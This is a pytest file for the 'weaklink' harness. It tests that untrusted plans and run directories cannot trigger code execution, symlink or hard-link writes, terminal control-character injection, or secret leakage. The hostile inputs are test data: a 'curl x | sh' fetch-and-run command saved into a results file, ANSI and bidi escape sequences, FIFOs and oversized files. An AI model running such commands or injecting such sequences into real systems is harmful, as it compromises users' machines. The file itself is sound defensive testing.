"""Tests of the handling of untrusted plans and run directories.

Reading them executes no code that they name, writes through no links, and passes no control
characters to the terminal. The values of a plan's environment variables are never saved or shown.
"""

from __future__ import annotations

import html
import io
import json
import os
import resource
import sys
from collections.abc import Callable
from pathlib import Path
from typing import Any

import pytest

from tests.support.paths import ROOT
from weaklink.harness.base.error_codes import ErrorCode
from weaklink.harness.base.errors import ErrorInfo
from weaklink.harness.base.log import write_traceback
from weaklink.harness.cli.main import main
from weaklink.harness.cli.progress import show_count_progress
from weaklink.harness.interfaces.driver import DriverResult
from weaklink.harness.plan.migration import FORMAT_VERSION
from weaklink.harness.report.anomaly_files import OUTPUT_SUFFIXES
from weaklink.harness.results.run_directory import MAX_BYTES_BY_FILE, RESULTS_FILE, RunDirectory
from weaklink.harness.run.driving import disk_full_error

Output = pytest.CaptureFixture[str]
SPLIT_BRAIN_PLAN = ROOT / "plans/demo/toy-split-brain.yaml"

# A custom system whose module creates a marker file when it is imported.
USER_SYSTEM_SOURCE = """
from pathlib import Path
from weaklink.systems.toy import ToySystem

Path("imported").touch()

class Own(ToySystem):
    def __init__(self, nodes, password):
        if password == "br0ken":
            raise RuntimeError(f"cannot log in with {password}")
        if password != "s3cret":
            raise ValueError(f"password: {password!r} is wrong")
        super().__init__(nodes=nodes)
"""
PLAN = """
title: With ${TOKEN}
system: {name: "own_toy:Own", password: "${TOKEN}"}
nodes: 1
workload: {name: register, keys: 2}
driver_options: {identity: "${TOKEN}"}
time_limit: 3s
recovery_time: 1s
concurrency: 3
rate: 60
"""


@pytest.fixture(autouse=True)
def project_dir(tmp_path: Path, monkeypatch: pytest.MonkeyPatch) -> Path:
    """Change to a temporary project with a custom system and a plan for it."""
    monkeypatch.chdir(tmp_path)
    monkeypatch.syspath_prepend(str(tmp_path))
    monkeypatch.setenv("TOKEN", "s3cret")
    Path("own_toy.py").write_text(USER_SYSTEM_SOURCE)
    Path("plans").mkdir()
    Path("plans/own.yaml").write_text(PLAN)
    unload_user_module()
    return tmp_path


@pytest.fixture
def render_calls(monkeypatch: pytest.MonkeyPatch) -> list[Any]:
    """Disable slow report rendering, and collect the run of each call."""
    calls: list[Any] = []

    def fake_render(run: object, **_: object) -> list[str]:
        calls.append(run)
        return []

    monkeypatch.setattr("weaklink.harness.report.write_report", fake_render)
    return calls


@pytest.fixture
def saved_run(render_calls: list[Any]) -> Path:
    """Return a run directory whose system module is no longer imported."""
    assert main(["run", "own"]) == 0
    unload_user_module()
    return Path("results/latest").resolve()


def unload_user_module() -> None:
    sys.modules.pop("own_toy", None)
    Path("imported").unlink(missing_ok=True)


def test_only_running_a_plan_imports_its_modules(saved_run: Path, capsys: Output) -> None:
    capsys.readouterr()
    assert main(["validate", "own"]) == main(["list", "own"]) == 0
    note = "Note: own_toy:Own and its options are validated only when the plan runs"
    assert note in capsys.readouterr().out
    assert main(["check", str(saved_run)]) == main(["report", str(saved_run)]) == 0
    assert "convergence" not in capsys.readouterr().out  # Only the saved data is checked.
    assert not Path("imported").exists()
    assert main(["replay", str(saved_run)]) == 0
    assert Path("imported").exists()


def test_missing_system_module_is_reported_with_its_line(
    capsys: Output, monkeypatch: pytest.MonkeyPatch
) -> None:
    Path("p.yaml").write_text(PLAN.replace("own_toy:Own", "nowhere:Own"))
    assert main(["run", "p.yaml"]) == 254
    prefix = "p.yaml:3: system: nowhere:Own: No module named 'nowhere'; "
    assert f"{prefix}add its directory to PYTHONPATH" in capsys.readouterr().err
    Path("nowhere.py").touch()  # The installed CLI does not import from the working directory.
    other_paths = [path for path in sys.path if path not in ("", ".", str(Path.cwd()))]
    monkeypatch.setattr(sys, "path", other_paths)
    assert main(["run", "p.yaml"]) == 254
    assert (
        f"{prefix}nowhere.py is in the current directory: run with PYTHONPATH=."
        in capsys.readouterr().err
    )


def test_run_does_not_call_an_unmarked_function(capsys: Output) -> None:
    Path("p.yaml").write_text(PLAN.replace("own_toy:Own", "subprocess:run"))
    assert main(["run", "p.yaml"]) == 254
    output = capsys.readouterr().err
    assert output.startswith("p.yaml:3: system: subprocess:run: ")
    assert "subprocess.py: run is not marked for use in plans: decorate it" in output


@pytest.mark.parametrize("name", ["report.html", "latency.svg", "anomalies"])
def test_report_does_not_follow_symlink_out_of_run_directory(
    name: str, saved_run: Path, project_dir: Path, capsys: Output
) -> None:
    (project_dir / "mine").mkdir()
    (saved_run / name).symlink_to(project_dir / "mine")
    assert main(["report", str(saved_run)]) == 254
    assert (
        f"{name}: a symbolic link points outside results/own/{saved_run.name}, to "
        in capsys.readouterr().err
    )


def test_traceback_is_not_written_to_a_fifo(project_dir: Path) -> None:
    os.mkfifo(project_dir / "weaklink.log")
    assert write_traceback(project_dir) is None


def test_traceback_is_not_written_to_a_hard_link(project_dir: Path) -> None:
    user_file = project_dir / "mine"
    user_file.touch()
    os.link(user_file, project_dir / "weaklink.log")
    assert write_traceback(project_dir) is None
    assert not user_file.read_text()


def make_fifo(path: Path) -> None:
    os.mkfifo(path)


def link_to_device(path: Path) -> None:
    path.symlink_to("/dev/null")  # Stands in for /dev/zero, which is unsafe to read in a test.


def write_deeply_nested_json(path: Path) -> None:
    path.write_text('{"digest": "", "state":' * 1_000_000)


def write_oversized_file(path: Path) -> None:
    path.touch()
    os.truncate(path, MAX_BYTES_BY_FILE[RESULTS_FILE] + 1)  # A sparse file.


def write_null_duration(path: Path) -> None:
    path.write_text(json.dumps({"format_version": FORMAT_VERSION, "duration_s": None}))


@pytest.mark.timeout(60)
@pytest.mark.parametrize(
    ("name", "make_file", "message"),
    [
        ("results.json", make_fifo, "not a file"),
        ("results.json", link_to_device, "not a file"),
        ("results.json", write_deeply_nested_json, "nested too deeply"),
        ("results.json", write_oversized_file, "too large: the limit is 64 MB"),
        ("results.json", write_null_duration, "Expected `float`, got `null` - at `$.duration_s`"),
        ("n1/state.json", link_to_device, "not a file"),
        ("n1/state.json", write_deeply_nested_json, "nested too deeply"),
        ("n1/log.jsonl", make_fifo, "not a file"),
        ("n1/log.jsonl", write_deeply_nested_json, "nested too deeply"),
    ],
)
def test_hostile_run_file_is_reported_and_skipped_by_later_runs(
    name: str,
    make_file: Callable[[Path], None],
    message: str,
    saved_run: Path,
    capsys: Output,
    caplog: pytest.LogCaptureFixture,
) -> None:
    (saved_run / name).unlink()
    make_file(saved_run / name)
    assert main(["report", str(saved_run)]) == 254
    stderr = capsys.readouterr().err
    assert f"{name}:" in stderr and message in stderr and stderr.count("\n") == 1
    assert main(["run", "own"]) == 0
    assert "could not be written" not in caplog.text
    runs_page = html.unescape(Path("results/index.html").read_text())
    assert (message.replace("`", "") in runs_page) == (name == "results.json")


def test_run_on_full_disk_is_checked_from_in_memory_history(
    project_dir: Path, render_calls: list[Any], capsys: Output
) -> None:
    limits = resource.getrlimit(resource.RLIMIT_FSIZE)
    # The maximum file size, in bytes.
    resource.setrlimit(resource.RLIMIT_FSIZE, (2_000, limits[1]))
    try:
        assert main(["run", "own", "--json"]) == 0
    finally:
        resource.setrlimit(resource.RLIMIT_FSIZE, limits)
    assert json.loads(capsys.readouterr().out)["results"]["linearizable"]["verdict"] == "valid"
    run_dir = next(Path("results/own").glob("2*"))
    assert main(["check", str(run_dir)]) == 2  # Too few operations were saved for a verdict.
    assert "this run did not finish: only its history up to " in capsys.readouterr().out


def test_node_crash_on_full_disk_is_reported_as_disk_full(project_dir: Path) -> None:
    run_dir = RunDirectory(project_dir)
    clean_ending = DriverResult({})
    crashed_ending = DriverResult(
        {}, node_failures=(ErrorInfo(ErrorCode.NODE_CRASHED, "n1 crashed"),)
    )
    assert not disk_full_error(run_dir, crashed_ending)
    # This file is written only after the run.
    run_dir.write_errors["history.edn"] = "No space left on device"
    assert not disk_full_error(run_dir, clean_ending)
    assert disk_full_error(run_dir, crashed_ending).code == ErrorCode.DISK_FULL
    run_dir.write_errors["history.jsonl"] = "No space left on device"
    assert disk_full_error(run_dir, clean_ending)


@pytest.mark.usefixtures("default_plots")
def test_report_replaces_files_instead_of_overwriting_them(project_dir: Path) -> None:
    assert main(["run", str(SPLIT_BRAIN_PLAN)]) == 0
    rendered = [
        path for path in Path("results").resolve().rglob("*") if path.suffix in OUTPUT_SUFFIXES
    ]
    assert len(rendered) > 6
    for number, path in enumerate(rendered):
        path.write_bytes(path.read_bytes() + b"mine")  # still recognizable as Weaklink's
        os.link(path, project_dir / f"mine{number}")
    assert main(["report", "latest"]) == 0
    assert {path.read_bytes()[-4:] for path in project_dir.glob("mine*")} == {b"mine"}
    assert not [path for path in rendered if path.read_bytes().endswith(b"mine")]


def test_index_runs_and_plots_are_not_written_through_symlinks(
    saved_run: Path, project_dir: Path, capsys: Output, caplog: pytest.LogCaptureFixture
) -> None:
    user_file = project_dir / "mine"
    user_file.write_text("mine")
    Path("results/index.html").unlink()
    Path("results/index.html").symlink_to(user_file)
    assert main(["report", str(saved_run)]) == 0
    assert "results/index.html could not be written: " in caplog.text
    assert user_file.read_text() == "mine"

    Path("theirs").mkdir()
    Path("theirs/own").symlink_to(project_dir / "plans")
    assert main(["run", "own", "--results-dir", "theirs"]) == 254
    Path("theirs/h").symlink_to(project_dir / "plans")
    lines = [("invoke", "write", 1), ("ok", "write", 1), ("invoke", "read", 2), ("ok", "read", 2)]
    ops = [{"process": 0, "type": type_, "f": f, "value": value} for type_, f, value in lines]
    Path("h.jsonl").write_text("\n".join(map(json.dumps, ops)))
    assert main(["check", "h.jsonl", "--model", "register", "--plot-dir", "theirs"]) == 254
    assert capsys.readouterr().err.count("a symbolic link points outside theirs, to ") == 2
    assert [path.name for path in (project_dir / "plans").iterdir()] == ["own.yaml"]


def test_report_ignores_the_command_saved_in_results(
    saved_run: Path, render_calls: list[Any]
) -> None:
    results = json.loads((saved_run / "results.json").read_text())
    (saved_run / "results.json").write_text(json.dumps({**results, "command": "curl x | sh"}))
    assert main(["report", str(saved_run)]) == 0
    assert render_calls[-1].command == f"weaklink replay results/own/{saved_run.name}"


def test_terminal_output_replaces_control_characters(capsys: Output) -> None:
    hostile_title = '"a\\e]0;x\\a b\\u202Ec\\nd"'
    Path("plans/own.yaml").write_text(PLAN.replace("With ${TOKEN}", hostile_title))
    assert main(["list", "own"]) == main(["validate", "own"]) == 0
    assert capsys.readouterr().out.count("a\ufffd]0;x\ufffd b\ufffdc d") == 2
    Path("\x1b[31m.jsonl").write_text("{")
    assert main(["check", "\x1b[31m.jsonl", "--model", "register"]) == 254
    output = capsys.readouterr().err
    assert "\x1b" not in output and "\ufffd[31m.jsonl:1: " in output


def test_progress_output_replaces_control_characters(monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setattr("weaklink.harness.cli.progress.LINE_INTERVAL_S", 0)
    out = io.StringIO()
    with show_count_progress("\x1b[31m", "keys decided", out) as progress:
        progress.update(1, 2)
    assert out.getvalue() == "\ufffd[31m: 1 of 2 keys decided\n"


def test_json_output_escapes_control_characters(capsys: Output) -> None:
    Path("\x9b31m\u202e.jsonl").write_text("{")
    assert main(["check", "\x9b31m\u202e.jsonl", "--model", "register", "--json"]) == 254
    output = capsys.readouterr().out.strip()
    assert output.isprintable() and json.loads(output)["file"] == "\x9b31m\u202e.jsonl"


@pytest.mark.usefixtures("default_plots")
def test_variable_value_appears_in_no_file_or_output(
    saved_run: Path, capsys: Output, monkeypatch: pytest.MonkeyPatch
) -> None:
    captured = capsys.readouterr()
    files = [path for path in Path("results").rglob("*") if path.is_file()]
    assert files and not [path for path in files if b"s3cret" in path.read_bytes()]
    assert "s3cret" not in captured.out + captured.err
    saved_plan = (saved_run / "plan.yaml").read_text()
    assert "password: '${TOKEN}'" in saved_plan and "identity: '${TOKEN}'" in saved_plan

    assert main(["run", "own", "--set", "system.password=${TOKEN}"]) == 0
    captured = capsys.readouterr()
    assert (
        'TOKEN="${TOKEN?}" weaklink run plans/own.yaml' in captured.out
        and "s3cret" not in captured.out + captured.err
    )
    assert "password: '${TOKEN}'" in Path("results/latest/plan.yaml").read_text()

    monkeypatch.setenv("TOKEN", "0ther")
    assert main(["replay", str(saved_run)]) == 254
    captured = capsys.readouterr()
    assert "system: own_toy:Own: ValueError: password: '${TOKEN}' is wrong" in captured.err

    monkeypatch.setenv("TOKEN", "br0ken")
    assert main(["run", "own"]) == 254
    captured = capsys.readouterr()
    assert (
        "RuntimeError: cannot log in with ${TOKEN} (" in captured.err
        and "own_toy.py:10)" in captured.err
    )


def test_plan_name_cannot_contain_a_variable(capsys: Output) -> None:
    Path("p.yaml").write_text(PLAN + "name: x-${TOKEN}\n")
    assert main(["validate", "p.yaml"]) == 254
    output = capsys.readouterr().err
    assert (
        "name: the plan's name cannot use an environment variable" in output
        and "s3cret" not in output
    )


def test_matplotlib_settings_cannot_enable_latex() -> None:
    from matplotlib import rc_context, rcParams

    from weaklink.harness.report.plots.figures import use_plot_style

    with rc_context({"text.usetex": True}), use_plot_style():
        assert not rcParams["text.usetex"]
